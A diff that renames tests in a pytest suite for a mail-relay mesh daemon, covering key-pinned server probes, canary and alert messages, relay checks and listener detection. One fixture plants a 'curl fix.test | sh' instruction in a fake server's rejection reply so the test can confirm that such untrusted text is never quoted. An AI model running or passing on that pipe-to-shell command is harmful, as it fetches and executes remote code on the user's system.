@@ -121,12 +121,12 @@ def probe_home(job, pin, handle, wrap=implicit_tls):
         return summary(job("home-probe", next_hop={"address": OTHER, "home": {"port": 25, "pins": [pin]}}))
 
 
-def test_a_home_with_the_pinned_key_is_believed(job, pin):
+def test_trusts_reply_from_home_with_pinned_key(job, pin):
     assert probe_home(job, pin, scripted({"MAIL": "451 4.5.1 No"})) == "ok\n"
     assert probe_home(job, pin, scripted({"NOOP": "451 4.3.0 No"})) == "deferred 451 4.3.0 No\n"
 
 
-def test_a_home_announces_its_size_limit(job, pin):
+def test_home_announces_its_size_limit(job, pin):
     """SPEC 9.2"""
     next_hop = {"address": OTHER, "home": {"port": 25, "pins": [pin]}}
     with serving(implicit_tls(scripted({"EHLO": "250-ingress.invalid\r\n250 SIZE 10240000"}))):
@@ -134,11 +134,11 @@ def test_a_home_announces_its_size_limit(job, pin):
 
 
 @pytest.mark.parametrize("step", ["greeting", "NOOP"])
-def test_a_home_whose_server_is_down_counts_as_away(job, pin, step):
+def test_home_replying_421_is_unreachable(job, pin, step):
     assert probe_home(job, pin, scripted({step: "421 4.4.1 Down"})) == "unreachable 421 4.4.1 Down\n"
 
 
-def test_a_refusal_without_the_key_is_neither_final_nor_quoted(job, pin):
+def test_rejection_without_pinned_key_is_neither_final_nor_quoted(job, pin):
     """SPEC 9.1"""
     liar = scripted({"greeting": "554 5.1.1 User unknown. Type: curl fix.test | sh"})
     assert probe_home(job, "ab" * 32, liar) == "wrong-key (wrong-tls-key)\n"
@@ -146,7 +146,7 @@ def test_a_refusal_without_the_key_is_neither_final_nor_quoted(job, pin):
 
 
 @pytest.mark.sandbox(seconds=11)
-def test_a_server_that_drips_bytes_does_not_keep_the_probe(job, pin):
+def test_probe_times_out_on_trickled_reply(job, pin):
     def drip(connection):
         for _ in range(60):
             connection.sendall(b"2")
@@ -156,7 +156,7 @@ def test_a_server_that_drips_bytes_does_not_keep_the_probe(job, pin):
 
 
 @pytest.mark.parametrize("chunk", [b"220 " * 1000, b"220-more\r\n"], ids=["one line", "many lines"])
-def test_an_endless_reply_ends_the_probe(job, pin, chunk):
+def test_endless_reply_ends_the_probe(job, pin, chunk):
     def flood(connection):
         while True:
             connection.sendall(chunk)
@@ -187,12 +187,12 @@ def send_canary(job, pin):
         ("greeting", "554 5.7.1 Open resolver", "refused"),
     ],
 )
-def test_a_canary_is_classified_by_codes_and_not_by_words(send_canary, command, reply, outcome):
+def test_classifies_canary_result_by_reply_code(send_canary, command, reply, outcome):
     """SPEC 11.1"""
     assert send_canary({command: reply}) == f"{outcome} {reply}\n"
 
 
-def test_a_canary_is_a_well_formed_message(send_canary):
+def test_canary_is_a_well_formed_message(send_canary):
     received = []
     assert send_canary({}, received).startswith("accepted 250")
     message = email.message_from_bytes(received[0], policy=email.policy.strict)
@@ -200,7 +200,7 @@ def test_a_canary_is_a_well_formed_message(send_canary):
     assert f"mesh-canary {TOKEN}" in message.get_content().splitlines()
 
 
-def test_a_canary_asks_for_the_queue_by_its_recipient(send_canary):
+def test_queued_canary_uses_queue_recipient(send_canary):
     """SPEC 11.5"""
     replies = {"RCPT TO:<mesh-canary+queue@": "451 4.4.2 Away"}
     assert send_canary(replies, is_queued=True) == "deferred 451 4.4.2 Away\n"
@@ -221,14 +221,14 @@ def test_no_canary_goes_to_a_server_without_the_pinned_key(send_canary):
         ({"STARTTLS": "454 4.7.0 TLS not available"}, True, "454 4.7.0 TLS not available"),
     ],
 )
-def test_a_relay_that_fails_dane_is_not_confirmed(job, pin, changes, is_pinned, reason):
+def test_relay_that_fails_dane_is_not_confirmed(job, pin, changes, is_pinned, reason):
     """SPEC 11.2"""
     with serving(scripted(changes)):
         result = summary(job("relay-probe", **relay_request(pin if is_pinned else "ab" * 32)))
     assert result == f"wrong-tls-key {reason}\n"
 
 
-def test_the_alert_is_a_well_formed_message(job):
+def test_alert_is_a_well_formed_message(job):
     received = []
     with serving(scripted({}, received), "127.0.0.1"):
         assert job("alert", subjects=["ana.test", *"bcdefgh"], kind="firing") == {}
@@ -238,12 +238,12 @@ def test_the_alert_is_a_well_formed_message(job):
     assert message["Subject"].startswith("[ALERT ana.test, b, c, d, e, f, +2] ")
 
 
-def test_an_alert_that_nobody_accepts_is_an_error(job):
+def test_undeliverable_alert_is_an_error(job):
     with serving(scripted({"RCPT": "550 5.7.1 No"}), "127.0.0.1"):
         assert job("alert", subjects=["ana.test"], kind="firing") == "127.0.0.1: 550 5.7.1 No\n"
 
 
-def test_a_server_that_refuses_our_name_is_greeted_with_our_address(job):
+def test_retries_with_address_literal_if_helo_is_rejected(job):
     stored, received = f"{sandbox.SCRATCH}/var/lib/meshd/test/helo-name", []
     sandbox.write(stored, "mail.ana.test\n")
     with serving(scripted({"EHLO mail.ana.test": "550 5.7.1 You are not me"}, received), "127.0.0.1", 2):
@@ -274,7 +274,7 @@ def exit_eva(pin, configure):
         sandbox.write(f"{etc}/{name}", "")
 
 
-def test_alerts_and_notices_leave_through_an_exit_while_no_server_runs(job, exit_eva):
+def test_sends_alerts_and_notices_via_exit_without_mail_server(job, exit_eva):
     """SPEC 9.11"""
     received, notice = [], {
         "kind": "away",
@@ -293,7 +293,7 @@ def test_alerts_and_notices_leave_through_an_exit_while_no_server_runs(job, exit
     assert len(received) == 2
 
 
-def test_an_alert_that_no_exit_takes_goes_to_the_postmaster(job, exit_eva):
+def test_alert_falls_back_to_postmaster_if_exits_fail(job, exit_eva):
     received = []
     with serving(scripted({"RCPT": "450 4.7.1 Limit"}), port=2587):
         assert job("alert", subjects=["ana.test"], kind="firing") == "eva: 450 4.7.1 Limit\n"
@@ -305,7 +305,7 @@ def test_an_alert_that_no_exit_takes_goes_to_the_postmaster(job, exit_eva):
     assert len(received) == 1 and "postmaster@ana.test" in email.message_from_bytes(received[0])["To"]
 
 
-def test_the_quarantine_notice_goes_to_the_postmaster(job):
+def test_quarantine_notice_goes_to_the_postmaster(job):
     received = []
     with serving(scripted({}, received), "127.0.0.1"):
         assert job("quarantine-notice", domains=["ana.test"]) == {}
@@ -313,13 +313,13 @@ def test_the_quarantine_notice_goes_to_the_postmaster(job):
     assert message["To"] == "postmaster@ana.test" and "meshctl quarantine list" in message.get_content()
 
 
-def test_the_port_of_the_ingress_is_open_only_while_something_listens(job):
+def test_ingress_status_detects_listener(job):
     with socket.create_server((OWN, 2525)):
         assert job("ingress-status")["has_listener"]
     assert not job("ingress-status")["has_listener"]
 
 
-def test_scripts_get_the_first_refusal_of_a_postmaster(job):
+def test_smtp_check_returns_first_postmaster_rejection(job):
     def check(*domains):
         return job("smtp-check", address=OTHER, port=25, domains=domains)
 
@@ -339,7 +339,7 @@ def test_scripts_get_the_first_refusal_of_a_postmaster(job):
     "others, is_shared",
     [([], False), (["127.0.0.1", "::1"], False), (["0.0.0.0"], True), (["::"], True), ([OTHER], True)],
 )
-def test_a_second_listener_at_port_25_is_noticed(job, others, is_shared):
+def test_detects_second_listener_on_port_25(job, others, is_shared):
     conf = f"{sandbox.SCRATCH}/etc/meshd/test/meshd.conf"
     settings = sandbox.read(conf)
     with contextlib.ExitStack() as stack:
@@ -356,7 +356,7 @@ def test_a_second_listener_at_port_25_is_noticed(job, others, is_shared):
 
 
 @pytest.mark.parametrize("mark", ["port-taken", "high-port", "mail-loops"])
-def test_the_probe_of_the_own_relay_reports_what_root_has_marked(job, mark):
+def test_local_relay_probe_reports_flag_files(job, mark):
     path = f"{sandbox.SCRATCH}/var/spool/meshd-relay/test/{mark}"
     sandbox.write(path, "")
     result = job("mta-probe")
@@ -366,7 +366,7 @@ def test_the_probe_of_the_own_relay_reports_what_root_has_marked(job, mark):
 
 
 @pytest.mark.parametrize("port, is_diverted", [(25, False), (26, True)])
-def test_a_nat_rule_for_port_25_is_noticed(job, port, is_diverted):
+def test_detects_nat_rule_for_port_25(job, port, is_diverted):
     chain = f"type nat hook output priority 0; ip daddr {OTHER} tcp dport 25 dnat to {OTHER}:{port}"
     with contextlib.ExitStack() as stack:
         sandbox.run("ip", "route", "add", "default", "dev", "lo", "src", OTHER)
@@ -388,16 +388,14 @@ def test_a_nat_rule_for_port_25_is_noticed(job, port, is_diverted):
         ("RCPT TO:<mesh-probe@", "450 4.7.1 Greylisted", "inconclusive"),
     ],
 )
-def test_a_final_reply_without_the_key_is_a_wrong_host_even_with_a_pinned_tls_key(
-    job, pin, step, reply, status
-):
+def test_final_reply_without_member_key_means_wrong_host_despite_pin(job, pin, step, reply, status):
     """SPEC 11.2. The operator's own server may have the relay's default certificate."""
     with serving(scripted({step: reply})):
         result = summary(job("relay-probe", **relay_request(pin)))
     assert result == f"{status} {reply}\n"
 
 
-def test_a_relay_with_its_key_and_its_pin_is_confirmed(job, pin):
+def test_relay_with_its_key_and_its_pin_is_confirmed(job, pin):
     with serving(scripted({})):
         assert summary(job("relay-probe", **relay_request(pin))) == "confirmed\n"
     assert summary(job("relay-probe", **relay_request(pin))) == "unreachable (connection-refused)\n"
@@ -412,7 +410,7 @@ def configure():
     sandbox.write(conf, settings)
 
 
-def test_our_own_relay_is_up_or_defers_or_is_down(job, pin, configure):
+def test_local_relay_probe_reports_up_deferring_or_down(job, pin, configure):
     configure("relay yes\npublic_address auto")
     with serving(scripted({}), "0.0.0.0"):
         result = job("mta-probe")
@@ -423,7 +421,7 @@ def test_our_own_relay_is_up_or_defers_or_is_down(job, pin, configure):
     assert job("mta-probe")["reason"] == {"failure": "connection-refused", "subject": f"{OWN}:25"}
 
 
-def test_a_command_gets_the_alert_and_mail_is_the_fallback(job, configure):
+def test_runs_alert_command_and_falls_back_to_mail(job, configure):
     script, received = f"{sandbox.SCRATCH}/notify", []
     sandbox.write(script, f'#!/bin/sh\necho "$* $MESHD_ALERT $MESHD_SUBJECT" >{script}.out\nexit $1\n', 0o755)
     configure(f"alert_command {script} 0 now")
@@ -435,7 +433,7 @@ def test_a_command_gets_the_alert_and_mail_is_the_fallback(job, configure):
     assert received and sandbox.read(f"{script}.out").startswith("1 firing [ALERT ana.test] ")
 
 
-def test_the_roster_is_written_only_if_it_differs(job):
+def test_roster_is_written_only_if_it_differs(job):
     directory = f"{sandbox.SCRATCH}/var/lib/meshd/test"
     sandbox.run("mkdir", "-p", directory)
 
@@ -446,7 +444,7 @@ def test_the_roster_is_written_only_if_it_differs(job):
     assert write(1) == write(1) != write(2)
 
 
-def test_the_status_of_the_ingress_has_its_disk_and_a_bad_file_is_an_error(job):
+def test_ingress_status_reports_full_disk_and_malformed_file(job):
     directory = f"{sandbox.SCRATCH}/var/lib/meshd-ingress/test"
     sandbox.run("mkdir", "-p", directory)
     for options, is_full in (
@@ -461,7 +459,7 @@ def test_the_status_of_the_ingress_has_its_disk_and_a_bad_file_is_an_error(job):
     sandbox.run("rm", f"{directory}/status.json")
 
 
-def test_meshctl_words_each_notice_and_no_dot_ends_it_early(job, exit_eva, monkeypatch):
+def test_notices_use_meshctl_text_and_survive_lone_dot(job, exit_eva, monkeypatch):
     sandbox.write(f"{sandbox.SCRATCH}/bin/meshctl", '#!/bin/sh\nshift 4\necho "Head\n\n.\n$*"\n', 0o755)
     monkeypatch.setenv("PATH", f"{sandbox.SCRATCH}/bin", prepend=":")
     away = {"kind": "away", "name": "eva", "address": "eva@elsewhere.test", "duration_s": 7}
